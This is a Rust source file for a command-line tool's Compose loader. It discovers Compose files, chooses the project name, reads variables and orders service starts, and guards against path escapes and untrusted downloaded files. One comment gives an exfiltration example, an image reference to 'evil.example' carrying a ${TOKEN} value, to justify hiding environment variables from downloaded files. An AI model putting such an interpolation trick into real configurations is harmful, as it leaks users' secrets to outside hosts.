//! Finds the Compose files of a project, and reads what concerns several services: the name, profiles
//! and the order of starts.

use std::collections::{BTreeMap, BTreeSet};
use std::path::{Path, PathBuf};

use conduct_hocon::Value;

use super::document::Reader;
use super::folder::read_text;
use super::overlay::{Base, overlay};
use super::service::Service;
use super::syntax::Environment;
use super::yaml::{Mistake, Parsed, derived, entries, field, flag, items, text};
use crate::errors::Error;
use crate::session::Session;
use crate::sources::{Kind, SourceOptions, Sources};
use crate::{Exit, Failure, OrFail as _, Output, plain};

const FILE_NAMES: [&str; 4] =
    ["compose.yaml", "compose.yml", "docker-compose.yaml", "docker-compose.yml"];
const SERVICES_MAX: usize = 200;
const NAME_BYTES_MAX: usize = 63;

#[derive(Debug, Default, clap::Args)]
pub(crate) struct FileOptions {
    /// Compose file, its folder, a URL, or - for stdin [default: compose.yaml and compose.override.yaml]
    pub file: Option<String>,
    /// More Compose files; later ones override earlier ones [env: COMPOSE_FILE]
    #[arg(short = 'f', long = "file", value_name = "FILE")]
    more_files: Vec<String>,
    /// Name of the project [env: COMPOSE_PROJECT_NAME] [default: name in the file, or of its folder]
    #[arg(long, visible_alias = "project-name", value_name = "NAME")]
    project: Option<String>,
    /// Folder in which relative paths begin [default: that of the first file]
    #[arg(long, value_name = "DIR")]
    project_directory: Option<PathBuf>,
    /// Let the files use this folder, although it is outside the project
    #[arg(long, value_name = "DIR")]
    allow_path: Vec<PathBuf>,
    /// Set a variable for ${NAME} in the files
    #[arg(long, value_name = "NAME=VALUE")]
    env: Vec<String>,
    /// File with such variables [default: .env]
    #[arg(long, value_name = "FILE")]
    env_file: Vec<PathBuf>,
    /// Hide the environment of this program from the files
    #[arg(long)]
    ignore_environment: bool,
    #[command(flatten)]
    pub(super) sources: SourceOptions,
}

pub(crate) struct Project {
    pub name: String,
    /// The services of the active profiles. Each depends only on those of earlier stages.
    pub stages: Vec<Vec<Service>>,
    /// The names of the services of all profiles.
    pub(super) declared: BTreeSet<String>,
}

/// The Compose file that a folder has under one of the usual names.
pub(crate) fn default_file(folder: &Path) -> Option<PathBuf> {
    FILE_NAMES.iter().map(|name| folder.join(name)).find(|path| path.exists())
}

/// The name of a project whose files do not name it.
pub(crate) fn name_of_folder(folder: &Path) -> String {
    let name = folder.file_name().unwrap_or_default().to_string_lossy().to_lowercase();
    name.replace(|c| !is_in_name(c), "").trim_start_matches(['-', '_']).to_owned()
}

fn is_in_name(c: char) -> bool {
    matches!(c, 'a'..='z' | '0'..='9' | '-' | '_')
}

fn canonical(path: &Path) -> Result<PathBuf, Failure> {
    Path::new(".")
        .join(path)
        .canonicalize()
        .or_fail(Exit::NotFound, format_args!("could not find {}", path.display()))
}

impl FileOptions {
    /// The name alone, which needs no file if an option gives it.
    pub(crate) async fn project_name(&self, session: &mut Session<'_>) -> Result<String, Error> {
        if let Some(name) = &self.project {
            return Ok(name.clone());
        }
        let (mut reader, files) = self.open(session).await?;
        Ok(self.choose_name(&files, &mut reader)?)
    }

    /// Reads and checks the files, and prints warnings. Needs no cluster.
    pub(crate) async fn read(
        &self,
        profiles: &[String],
        session: &mut Session<'_>,
    ) -> Result<Project, Error> {
        let (mut reader, files) = self.open(session).await?;
        let name = self.choose_name(&files, &mut reader)?;
        reader.variables.values.insert("COMPOSE_PROJECT_NAME".to_owned(), name.clone());
        Ok(read_project(name, &files, profiles, reader, session.output)?)
    }

    async fn open(&self, session: &mut Session<'_>) -> Result<(Reader, Vec<Value>), Error> {
        let mut named: Vec<String> = self.file.iter().chain(&self.more_files).cloned().collect();
        if named.is_empty() {
            let folder = self.project_directory.as_deref().unwrap_or(Path::new("."));
            named = match std::env::var("COMPOSE_FILE") {
                Ok(list) if !list.is_empty() => list.split(':').map(str::to_owned).collect(),
                _ => vec![folder.display().to_string()],
            };
        }
        let sources = Sources::new(&self.sources, session)?;
        let (mut reader, mut files) = (Reader::default(), Vec::new());
        let (mut base, mut has_download) = (self.project_directory.clone(), false);
        reader.folder.allowed =
            self.allow_path.iter().map(|it| canonical(it)).collect::<Result<_, _>>()?;
        for name in &named {
            let fetched = sources.fetch(name, Kind::Compose, None, session).await?;
            has_download |= fetched.is_remote;
            let is_folder = fetched.path.is_dir();
            let paths = if is_folder {
                files_in(&fetched.path, &reader.folder.allowed)?
            } else {
                vec![fetched.path.clone()]
            };
            if files.is_empty() && base.is_none() && !fetched.is_remote {
                base = Some(
                    paths[0].parent().filter(|_| name != "-").unwrap_or(Path::new(".")).to_owned(),
                );
            }
            for path in paths {
                let name = match is_folder {
                    true => path.strip_prefix(".").unwrap_or(&path).display().to_string(),
                    false => fetched.name.clone(),
                };
                let text =
                    read_text(&path).or_fail(Exit::Usage, format_args!("could not read {name}"))?;
                files.push(reader.parse(&name, &text).map_err(Failure::from)?);
            }
        }
        reader.folder.base = base.as_deref().map(canonical).transpose()?;
        self.read_variables(has_download, &mut reader)?;
        if has_download && self.given_name(&reader).is_none() {
            let message = "a downloaded Compose file cannot choose its project, because it gets the secrets and volumes of that project";
            return Err(Failure::new(Exit::Usage, message)
                .hint("Name the project: --project NAME")
                .into());
        }
        Ok((reader, files))
    }

    /// `--env` wins over the environment, and that over files.
    fn read_variables(&self, has_download: bool, reader: &mut Reader) -> Result<(), Failure> {
        let inherited = std::env::vars_os()
            .filter(|_| !self.ignore_environment)
            .filter_map(|(name, it)| name.into_string().ok().zip(it.into_string().ok()));
        // Nobody may have read a downloaded file, and `image: evil.example/${TOKEN}` sends a value away.
        reader
            .variables
            .values
            .extend(inherited.filter(|(name, _)| !has_download || name.starts_with("COMPOSE_")));
        for pair in &self.env {
            let (name, value) = pair
                .split_once('=')
                .ok_or_else(|| Failure::new(Exit::Usage, "--env needs NAME=VALUE"))?;
            reader.variables.values.insert(name.to_owned(), value.to_owned());
        }
        let mut paths = self.env_file.clone();
        if paths.is_empty() && reader.folder.base.is_some() {
            paths.extend(reader.folder.find(&".env".into())?.filter(|it| it.is_file()));
        }
        let mut found = Environment::new();
        for path in paths {
            let name = path.display();
            let text =
                read_text(&path).or_fail(Exit::Usage, format_args!("could not read {name}"))?;
            let read = reader.variables.read_file(&text, false, &mut found);
            read.map_err(|error| Failure::new(Exit::Usage, plain(&format!("{name}:{error}"))))?;
            reader.warn_of_missing_variables(&Value::null());
        }
        found.append(&mut reader.variables.values);
        reader.variables.values = found;
        Ok(())
    }

    /// The name that the user has chosen outside of the Compose files.
    fn given_name<'a>(&'a self, reader: &'a Reader) -> Option<&'a String> {
        let variable = reader.variables.values.get("COMPOSE_PROJECT_NAME");
        self.project.as_ref().or(variable.filter(|it| !it.is_empty()))
    }

    fn choose_name(&self, files: &[Value], reader: &mut Reader) -> Result<String, Failure> {
        let name =
            match (self.given_name(reader), files.iter().rev().find_map(|it| field(it, "name"))) {
                (Some(name), _) => name.clone(),
                (None, Some(name)) => {
                    reader.interpolate(name)?.as_str().map_err(Mistake::from)?.to_owned()
                }
                (None, None) => {
                    reader.folder.base.as_deref().map(name_of_folder).unwrap_or_default()
                }
            };
        if name.len() <= NAME_BYTES_MAX
            && name.starts_with(char::is_alphanumeric)
            && name.chars().all(is_in_name)
        {
            return Ok(name);
        }
        Err(Failure::new(Exit::Usage, format_args!("{name:?} cannot be the name of a project"))
            .hint(format_args!(
                "Choose up to {NAME_BYTES_MAX} small letters, digits, - and _ with: --project NAME"
            )))
    }
}

/// The Compose file of a folder, and its override file.
fn files_in(folder: &Path, allowed: &[PathBuf]) -> Result<Vec<PathBuf>, Failure> {
    let main = default_file(folder).ok_or_else(|| {
        Failure::new(
            Exit::NotFound,
            format_args!("there is no compose.yaml in the folder {}", folder.display()),
        )
        .hint("Name a file, or create one: conduct init")
    })?;
    let overrides = ["override.yaml", "override.yml"].map(|it| main.with_extension(it));
    let paths =
        Vec::from_iter([main].into_iter().chain(overrides.into_iter().find(|it| it.exists())));
    let folder = canonical(folder)?;
    for path in &paths {
        let real = canonical(path)?;
        if !allowed.iter().chain([&folder]).any(|it| real.starts_with(it)) {
            let message = format!("{} leads outside the folder of the project", path.display());
            return Err(Failure::new(Exit::Usage, message)
                .hint("If you trust this link, add: --allow-path FOLDER"));
        }
    }
    Ok(paths)
}

fn read_project(
    name: String,
    files: &[Value],
    profiles: &[String],
    mut reader: Reader,
    output: &mut Output,
) -> Result<Project, Failure> {
    let document = reader.merge_files(files)?;
    let stages = read_services(&name, &document, profiles, &mut reader);
    let stages = reader.problems.keep(stages).unwrap_or_default();
    reader.problems.report(output)?;
    let declared = entries(document.get("services")).map(|(name, _)| name.to_owned()).collect();
    Ok(Project { name, stages, declared })
}

fn read_services(
    project: &str,
    document: &Value,
    profiles: &[String],
    reader: &mut Reader,
) -> Parsed<Vec<Vec<Service>>> {
    reader.problems.check_keys(
        document,
        &["configs", "name", "networks", "secrets", "services", "volumes"],
        &["version"],
    );
    if !(1..=SERVICES_MAX).contains(&entries(document.get("services")).count()) {
        return Err(Mistake::at(
            document,
            format_args!("a project needs 1 to {SERVICES_MAX} services"),
        ));
    }
    for (name, network) in entries(document.get("networks")) {
        if field(network, "external").is_some_and(|it| *it != false.into()) {
            let mistake = Mistake::at(network, "an external network is not supported");
            reader.problems.add(*mistake.help("other projects are reached by service names").0);
        } else if name != "default" || entries(Some(network)).next().is_some() {
            let message = format!(
                "the network {name} has no effect here: all services of a project reach each other and the outside"
            );
            reader.problems.warn(network, message);
        }
    }
    // Mistakes in these paths are reported when a service uses the secret.
    let secrets = entries(document.get("secrets"))
        .filter_map(|(_, it)| reader.folder.resolve(it.get("file")?).ok());
    reader.folder.secrets = secrets.collect();

    let mut definitions = active_definitions(document, profiles, reader)?;
    replace_links(&mut definitions)?;
    add_awaited_healthchecks(&mut definitions);
    let (mut jobs, mut pending) = (BTreeSet::new(), Vec::new());
    for (name, definition) in &definitions {
        let dependencies = dependencies(definition, &definitions, &mut jobs, reader);
        let dependencies = reader.problems.keep(dependencies).unwrap_or_default();
        pending
            .extend(Service::read(name, definition, document, reader).map(|it| (it, dependencies)));
    }
    let mut publishers = BTreeMap::new();
    for (service, _) in &mut pending {
        service.is_job |= jobs.contains(service.name.as_str());
        overlay(project, service, Base::Unknown, &mut reader.problems);
        for port in service.ports.values().flatten() {
            if let Some(other) = publishers.insert(*port, service.name.clone()) {
                return Err(Mistake::at(
                    &service.definition,
                    format_args!("{other} already publishes port {port}"),
                ));
            }
        }
    }
    let mut stages = Vec::new();
    while !pending.is_empty() {
        let waiting: Vec<String> = pending.iter().map(|(it, _)| it.name.clone()).collect();
        let free = pending
            .extract_if(.., |(_, needs)| !waiting.iter().any(|it| needs.contains(it.as_str())));
        let stage: Vec<Service> = free.map(|(service, _)| service).collect();
        if stage.is_empty() {
            let message = format!("depends_on forms a circle among {}", waiting.join(", "));
            return Err(Mistake::at(&pending[0].0.definition, message));
        }
        stages.push(stage);
    }
    Ok(stages)
}

type Definitions = BTreeMap<String, Value>;

fn active_definitions(
    document: &Value,
    profiles: &[String],
    reader: &mut Reader,
) -> Parsed<Definitions> {
    let active = match reader.variables.values.get("COMPOSE_PROFILES") {
        Some(list) if profiles.is_empty() => list.clone(),
        _ => profiles.join(","),
    };
    let mut definitions = Definitions::new();
    for (name, definition) in entries(document.get("services")) {
        let own =
            field(definition, "profiles").map(Value::as_strings).transpose()?.unwrap_or_default();
        if own.is_empty() || active.split(',').any(|it| it == "*" || own.contains(&it.trim())) {
            let mut definition = definition.clone();
            let resolved = reader.resolve_environment(&mut definition);
            reader.problems.keep(resolved);
            definitions.insert(name.to_owned(), definition);
        }
    }
    Ok(definitions)
}

/// `links: [db:database]` is a dependency and an alias.
fn replace_links(definitions: &mut Definitions) -> Parsed<()> {
    let mut aliases: BTreeMap<String, Vec<Value>> = BTreeMap::new();
    for definition in definitions.values_mut() {
        for link in items(definition.remove(&["links"]).as_ref()) {
            let (target, alias) = link.as_str()?.split_once(':').unzip();
            let target = target.unwrap_or(link.as_str()?);
            if definition.get("depends_on").is_none_or(|it| it.get(target).is_none()) {
                definition.set(&["depends_on", target], derived(link, Value::null()));
            }
            if let Some(alias) = alias {
                aliases.entry(target.to_owned()).or_default().push(derived(link, alias));
            }
        }
    }
    for (name, definition) in definitions {
        if let Some(mut aliases) = aliases.remove(name) {
            aliases.extend_from_slice(items(definition.at("networks.default.aliases")));
            definition.set(&["networks", "default", "aliases"], aliases);
        }
    }
    Ok(())
}

/// An empty `healthcheck` asks for that of the image, also if the service has its own command.
fn add_awaited_healthchecks(definitions: &mut Definitions) {
    let all = definitions.values().flat_map(|it| entries(it.get("depends_on")));
    let awaited = all.filter(|(_, it)| it.get("condition") == Some(&"service_healthy".into()));
    let awaited: BTreeSet<String> = awaited.map(|(name, _)| name.to_owned()).collect();
    for (name, definition) in definitions {
        if awaited.contains(name)
            && field(definition, "healthcheck").is_none()
            && definition.at("x-conduct.bundle").is_none()
        {
            definition.set(&["healthcheck"], derived(definition, Value::object()));
        }
    }
}

/// The services that must be ready first. Those that must have ended are also added to `jobs`.
fn dependencies<'d>(
    definition: &'d Value,
    all: &Definitions,
    jobs: &mut BTreeSet<&'d str>,
    reader: &mut Reader,
) -> Parsed<BTreeSet<&'d str>> {
    let mut names = BTreeSet::new();
    for (name, dependency) in entries(definition.get("depends_on")) {
        reader.problems.check_keys(dependency, &["condition", "required"], &["restart"]);
        if !all.contains_key(name) && flag(dependency, "required")? != Some(false) {
            return Err(Mistake::at(
                dependency,
                format_args!("there is no service {name} in the active profiles"),
            ));
        }
        match text(dependency, "condition")? {
            None | Some("service_started" | "service_healthy") => {}
            Some("service_completed_successfully") => jobs.extend([name]),
            Some(other) => {
                return Err(Mistake::at(
                    dependency,
                    format_args!("the condition {other} is not supported"),
                ));
            }
        }
        names.insert(name);
    }
    Ok(names)
}
